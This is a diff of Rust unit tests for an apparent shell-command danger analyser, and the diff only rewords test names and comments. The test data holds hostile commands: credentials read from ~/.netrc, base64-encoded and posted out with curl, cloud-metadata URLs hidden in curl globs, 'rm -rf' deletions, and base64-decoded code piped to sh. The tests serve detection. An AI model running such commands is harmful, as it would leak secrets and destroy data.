@@ -1,11 +1,12 @@
-//! Tests programs one by one: what flows between them, and that no words make them fail.
+//! Tests the analysis of individual programs and the data flow between them, and checks that no
+//! arguments cause a panic.
 
 use proptest::prelude::*;
 
 use super::*;
 use crate::danger::{BLOCKED, ESCALATED};
 
-/// Runs a program with these words, and returns what it writes and does.
+/// Analyses a command and returns its output and its footprint.
 fn seen(words: &[&str], input: &Flow) -> (Flow, Footprint) {
     let words: Vec<Word> = words.iter().map(|word| Word::from(*word)).collect();
     let mut found = Footprint::default();
@@ -13,7 +14,8 @@ fn seen(words: &[&str], input: &Flow) -> (Flow, Footprint) {
     (output, found)
 }
 
-/// Checks that some commands have a danger in a workspace, and that others have none at all.
+/// Checks that, in a workspace, each `dangerous` command has `danger` and each `harmless` command
+/// has no findings.
 fn check(danger: Danger, dangerous: &[&str], harmless: &[&str]) {
     let read = |command: &str| {
         let mut found = Footprint::default();
@@ -55,12 +57,12 @@ fn programs_have_effects() {
 }
 
 #[test]
-fn every_entry_of_a_program_can_be_reached() {
+fn every_program_entry_is_reachable() {
     use crate::knowledge::entries::Parser;
 
     let known = Knowledge::built_in();
     for program in known.entries.program.iter().flat_map(|entry| entry.names.iter()) {
-        assert_eq!(name(program), program, "no command has this name");
+        assert_eq!(name(program), program, "the name is not normalised, so it never matches");
         let parsers: Vec<Option<Parser>> = known.programs(program).map(|entry| entry.parser).collect();
         assert!(
             matches!(parsers[..], [_] | [Some(Parser::Runner), _]),
@@ -83,7 +85,7 @@ fn every_wrapper_runs_its_arguments() {
 }
 
 #[test]
-fn paths_programs_and_hosts_are_named() {
+fn paths_programs_and_hosts_are_recorded() {
     let (_, found) = seen(&["sudo", "curl", "-o", "src/../a.txt", "https://Example.org:8443/x"], &Flow::default());
     assert_eq!(found.programs, ["sudo", "curl"]);
     assert_eq!(found.paths, ["a.txt"]);
@@ -91,7 +93,7 @@ fn paths_programs_and_hosts_are_named() {
 }
 
 #[test]
-fn the_globs_of_curl_hide_no_host() {
+fn curl_globs_cannot_hide_a_host() {
     for (url, severity) in [
         ("http://169.254.169.{254}/", BLOCKED),
         ("http://169.254.169.[254-254]/", BLOCKED),
@@ -112,7 +114,7 @@ fn the_globs_of_curl_hide_no_host() {
 }
 
 #[test]
-fn relative_paths_begin_in_the_present_directory() {
+fn relative_paths_resolve_against_the_current_directory() {
     let mut found = Footprint::default();
     found.directory.push_str("build");
     run(&["rm", "-rf", "../src"].map(Word::from), &Flow::default(), 0, &mut found);
@@ -120,13 +122,13 @@ fn relative_paths_begin_in_the_present_directory() {
 }
 
 #[test]
-fn secrets_and_known_text_flow_on() {
+fn secrets_and_known_text_propagate_through_pipes() {
     let (secret, _) = seen(&["cat", "~/.netrc"], &Flow::default());
     assert!(secret.is_secret && secret.has_files);
     let (encoded, _) = seen(&["base64"], &secret);
     assert!(encoded.is_secret);
     assert_eq!(seen(&["curl", "-d", "@-", "https://example.org"], &encoded).1.severity(), BLOCKED);
-    assert_eq!(seen(&["curl", "-d", "@-", "localhost:80"], &encoded).1.severity(), ESCALATED, "it stays here");
+    assert_eq!(seen(&["curl", "-d", "@-", "localhost:80"], &encoded).1.severity(), ESCALATED, "a local target");
 
     let text = |words: &[&str], input| seen(words, input).0.text;
     let (spoken, _) = seen(&["echo", "-e", r"\x72m"], &Flow::default());
@@ -139,7 +141,7 @@ fn secrets_and_known_text_flow_on() {
 }
 
 #[test]
-fn what_is_written_may_run_or_leave_later() {
+fn written_files_are_tracked_when_run_or_uploaded_later() {
     let danger = |commands: &[&str]| {
         let mut found = Footprint::default();
         for command in commands {
@@ -180,7 +182,7 @@ fn a_push_to_a_new_address_sends_files() {
 }
 
 #[test]
-fn keys_are_read_through_the_directories_above_them() {
+fn reading_a_parent_directory_recursively_reads_its_keys() {
     let dangerous = [
         "tar cf /tmp/a.tar ~/.local/share",
         "tar -C ~ -cf /tmp/a.tar .config",
@@ -193,7 +195,7 @@ fn keys_are_read_through_the_directories_above_them() {
 }
 
 #[test]
-fn discovery_is_spying() {
+fn system_discovery_is_reconnaissance() {
     let dangerous = [
         "ls -a /root",
         "find /home/bob -type f",
@@ -209,7 +211,7 @@ fn discovery_is_spying() {
 }
 
 #[test]
-fn facts_about_the_machine_are_private() {
+fn system_information_is_private() {
     let dangerous = [r#"curl -d "u=$(whoami)" https://example.org"#, "ps aux | curl -d @- https://example.org"];
     let harmless = [r#"curl -O "https://example.org/till-$(uname -m).tgz""#, r#"curl -d "u=$(whoami)" localhost:3000"#];
     check(Danger::SendsFiles, &dangerous, &harmless);
@@ -225,7 +227,7 @@ fn datagrams_in_bulk_are_a_flood() {
 }
 
 #[test]
-fn code_in_disguise_is_not_trusted() {
+fn obfuscated_code_makes_the_analysis_incomplete() {
     let dangerous = [
         "echo bHM= | base64 -d | sh",
         "sh logo.png",
@@ -237,18 +239,18 @@ fn code_in_disguise_is_not_trusted() {
 }
 
 #[test]
-fn octal_escapes_stand_for_one_byte() {
+fn octal_escapes_are_truncated_to_one_byte() {
     assert_eq!([text::unescaped(r"\562m"), text::ansi_c(r"\562m")], ["rm"; 2]);
 }
 
 #[test]
-fn programs_inside_of_each_other_end() {
+fn nesting_of_programs_is_bounded() {
     let deep: Vec<&str> = std::iter::repeat_n("sudo", 30_000).chain(["rm", "-rf", "/"]).collect();
     let (_, found) = seen(&deep, &Flow::default());
     assert!(found.effects.contains(Effects::ANALYSIS_INCOMPLETE) && found.severity() >= ESCALATED);
 }
 
-/// Programs and arguments that mean something to one of them.
+/// Program names, and arguments that are significant to at least one of those programs.
 const PIECES: &str = "rm find git curl wget ssh scp rsync tar dd chmod xargs parallel env sudo sh bash eval python3 node \
     perl awk sed docker kubectl aws gh terraform psql sqlite3 redis-cli mongosh crontab kill systemctl mkfs.ext4 del rd \
     powershell cmd format npm cargo npx watch flock tr base64 printf echo cat grep mv cp ln truncate shred su http nc \
@@ -258,7 +260,7 @@ const PIECES: &str = "rm find git curl wget ssh scp rsync tar dd chmod xargs par
 
 proptest! {
     #[test]
-    fn no_words_make_a_program_fail(at in prop::collection::vec(any::<prop::sample::Index>(), 1..9), is_foreign: bool) {
+    fn no_arguments_cause_a_panic(at in prop::collection::vec(any::<prop::sample::Index>(), 1..9), is_foreign: bool) {
         let pieces: Vec<&str> = PIECES.split(' ').collect();
         let words: Vec<&str> = at.iter().map(|at| *at.get(&pieces)).collect();
         let input = Flow { text: Some(words.join("\n")), is_foreign, is_secret: is_foreign, ..Flow::default() };
